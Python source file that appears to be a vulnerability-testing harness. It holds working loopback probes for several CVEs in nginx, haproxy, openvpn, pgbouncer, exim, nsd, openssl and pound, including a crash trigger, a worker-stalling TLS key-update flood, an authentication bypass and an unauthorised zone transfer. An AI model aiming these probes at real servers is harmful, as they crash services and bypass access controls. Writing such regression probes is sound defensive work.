"""Probes for the daemons of `daemons.sh`, written from Debian's patches (model-labelled).

Usage: probes.py NAME [PORT ID]   Lists the ids, or prints `vulnerable` or `closed` for the daemon on loopback.
"""

import base64
import ctypes
import select
import smtplib
import socket
import struct
import subprocess
import sys
from collections.abc import Callable

PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
DATA, HEADERS, SETTINGS = 0, 1, 4


def connect(port: int, source: str = "127.0.0.1") -> socket.socket:
    return socket.create_connection(("127.0.0.1", port), timeout=10, source_address=(source, 0))


def frame(kind: int, flags: int = 0, stream: int = 0, payload: bytes = b"") -> bytes:
    return struct.pack(">IBI", len(payload) << 8 | kind, flags, stream) + payload


def next_frame(peer: socket.socket, kind: int, flags: int = 0) -> bytes:
    while True:
        word, found, _ = struct.unpack(">IBI", peer.recv(9, socket.MSG_WAITALL))
        payload = peer.recv(word >> 8, socket.MSG_WAITALL) if word >> 8 else b""
        if word & 0xFF == kind and found & flags == flags:
            return payload


def nsd_range(port: int) -> bool:
    """An address outside the range of `provide-xfr` gets the zone."""

    def gets_zone(source: str) -> bool:
        query = struct.pack(">6H", 1, 0, 1, 0, 0, 0) + b"\x07example\0" + struct.pack(">2H", 252, 1)
        with connect(port, source) as peer:
            peer.sendall(struct.pack(">H", len(query)) + query)
            return peer.recv(14, socket.MSG_WAITALL)[5] & 0xF == 0

    assert gets_zone("127.0.0.3")
    return gets_zone("127.0.9.3")


def openssl(arguments: str, given: bytes = b"") -> bytes:
    return subprocess.run(["openssl", *arguments.split()], input=given, check=True, capture_output=True).stdout


def openssl_suite_b(port: int) -> bool:
    """The two groups of Suite B are split by the sizes of a longer list, so that the second one is passed over."""

    def agrees_on(groups: str) -> bytes:
        said = openssl(f"s_client -connect 127.0.0.1:{port} -tls1_3 -groups {groups}")
        return next(line for line in said.splitlines() if b"Temp Key" in line)

    assert b"384" in agrees_on("P-384")
    return b"384" not in agrees_on("*P-384:P-256")


def openvpn_accepts(port: int, name: bytes = b"client", serial_bytes: int = 20) -> bool:
    draft = openssl(f"req -x509 -newkey rsa -nodes -subj /CN={'x' * len(name)} -keyout client.key -outform der")
    signing = f"-CA cert.pem -CAkey key.pem -clrext -set_serial 0x{'11' * serial_bytes}"
    # Only the subject changes, because a certificate that names itself as its issuer must have a valid signature.
    openssl(f"x509 -inform der {signing} -out client.pem", name.join(draft.rsplit(b"x" * len(name), 1)))
    options = "--client --dev null --dev-type tun --disable-dco --ca cert.pem --cert client.pem --key client.key"
    command = f"timeout 20 openvpn {options} --remote 127.0.0.1 {port} tcp-client --connect-retry-max 1 --tls-exit"
    with subprocess.Popen(command.split(), stdout=subprocess.PIPE, text=True) as client:
        found = any("Peer Connection Initiated" in line for line in client.stdout or [])
        client.terminate()
    return found


def openvpn_serial(port: int) -> bool:
    """A certificate with a serial number of 41 bytes is accepted."""
    assert openvpn_accepts(port)
    return openvpn_accepts(port, serial_bytes=41)


def openvpn_subject(port: int) -> bool:
    """A certificate with a NUL in its name is accepted."""
    assert openvpn_accepts(port)
    return openvpn_accepts(port, name=b"client\0guest")


def pgbouncer_nonce(port: int) -> bool:
    """A last SCRAM message without a nonce ends the daemon, and gets no error."""
    startup, first = b"\0\3\0\0user\0admin\0database\0pgbouncer\0\0", b"n,,n=,r=abcdefgh"
    with connect(port) as peer:

        def answer(kind: bytes, body: bytes) -> bytes:
            peer.sendall(kind + struct.pack(">I", len(body) + 4) + body)
            return peer.recv(4096)[:1]

        assert answer(b"", startup) == b"R"
        assert answer(b"p", b"SCRAM-SHA-256\0" + struct.pack(">I", len(first)) + first) == b"R"
        return answer(b"p", b"c=biws,p=" + b"A" * 43 + b"=") == b""


def nginx_reusable(port: int) -> bool:
    """A connection with a request in progress counts as idle."""
    request = frame(HEADERS, 5, 1, b"\x82\x86\x04\x07/status\x01\x01a")
    with connect(port + 1) as peer:
        peer.sendall(PREFACE + frame(SETTINGS) + request[:1])
        next_frame(peer, SETTINGS, 1)
        peer.sendall(request[1:])
        words = next_frame(peer, DATA).split()
    active, states = int(words[2]), words[-5::2]
    return sum(map(int, states)) > active


def nginx_body(port: int) -> bool:
    """A client that asks for new keys within its request's body, and reads nothing, stops the worker."""
    library = ctypes.CDLL("libssl.so.3")

    def call(name: str, *arguments: object) -> ctypes.c_void_p:
        function = library[name]
        function.restype = ctypes.c_void_p
        return ctypes.c_void_p(function(*arguments))

    def answers() -> bool:
        with connect(port) as other:
            other.sendall(b"GET / HTTP/1.0\r\n\r\n")
            return bool(select.select([other], [], [], 10)[0])

    with socket.socket() as peer:
        peer.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 2048)
        peer.setsockopt(socket.IPPROTO_TCP, socket.TCP_NODELAY, 1)
        peer.connect(("127.0.0.1", port + 2))
        session = call("SSL_new", call("SSL_CTX_new", call("TLS_client_method")))
        library.SSL_set_fd(session, peer.fileno())
        request = b"POST / HTTP/1.1\r\nHost: a\r\nContent-Length: 9\r\n\r\n"
        assert library.SSL_connect(session) == 1 and library.SSL_write(session, request, len(request)) > 0
        assert answers()
        for _ in range(2000):
            assert library.SSL_key_update(session, 1) == 1 and library.SSL_do_handshake(session) == 1
            if not answers():
                return True
    return False


def pound_authorization(port: int) -> bool:
    """A malformed password skips the service that refuses wrong ones."""

    def status(credentials: bytes) -> bytes:
        with connect(port) as peer:
            peer.sendall(b"GET / HTTP/1.0\r\nAuthorization: Basic " + credentials + b"\r\n\r\n")
            return peer.recv(4096).split()[1]

    admitted = status(base64.b64encode(b"admin:secret"))
    assert status(base64.b64encode(b"admin:wrong")) == b"401" != admitted
    return status(b"deadbeef") == admitted


def haproxy_preface(port: int) -> bool:
    """A connection turns into HTTP/2 after its first request."""
    with connect(port) as peer:
        peer.sendall(b"GET / HTTP/1.1\r\nHost: a\r\n\r\n" + PREFACE[:4])
        assert peer.recv(4096).startswith(b"HTTP/1.1 200")
        # The answer on another connection shows that the first part has been read.
        with connect(port) as other:
            other.sendall(b"GET / HTTP/1.1\r\nHost: a\r\n\r\n")
            other.recv(4096)
        peer.sendall(PREFACE[4:] + frame(SETTINGS))
        return peer.recv(4096)[3:4] == bytes([SETTINGS])


def exim_charset(port: int) -> bool:
    """The buffer of a header is used although the conversion of its character set has failed."""

    def expands(charset: str) -> bytes:
        with smtplib.SMTP("127.0.0.1", port, "localhost", 10) as peer:
            peer.ehlo()
            peer.mail("a@localhost")
            peer.rcpt("b@localhost")
            return peer.data(f"Subject: =?{charset}?Q?text?=\r\n\r\n")[1]

    assert expands("iso-8859-2") == b"text"
    return expands("unknown") == b"text"


def sample_prefix(port: int) -> bool:
    """The start of the password is accepted."""
    with connect(port) as peer, peer.makefile("rb") as lines:
        peer.sendall(b"secret\ns\n")
        assert lines.readline() == b"granted\n"
        return lines.readline() == b"granted\n"


PROBES: dict[str, dict[str, Callable[[int], bool]]] = {
    "sample": {"CVE-2099-0001": sample_prefix},
    "exim4": {"CVE-2026-141382": exim_charset},
    "nsd": {"CVE-2026-18664": nsd_range},
    "openssl": {"CVE-2026-35190": openssl_suite_b},
    "openvpn": {"CVE-2026-84790": openvpn_subject, "CVE-2026-135412": openvpn_serial},
    "pgbouncer": {"CVE-2026-19888": pgbouncer_nonce},
    "nginx": {"CVE-2026-123633": nginx_reusable, "CVE-2026-118899": nginx_body},
    "pound": {"pound-4.16-3-deb13u1": pound_authorization},
    "haproxy": {"CVE-2026-110353": haproxy_preface},
}

if __name__ == "__main__":
    if len(sys.argv) == 2:
        print(*PROBES.get(sys.argv[1], {}))
    else:
        print("vulnerable" if PROBES[sys.argv[1]][sys.argv[3]](int(sys.argv[2])) else "closed")
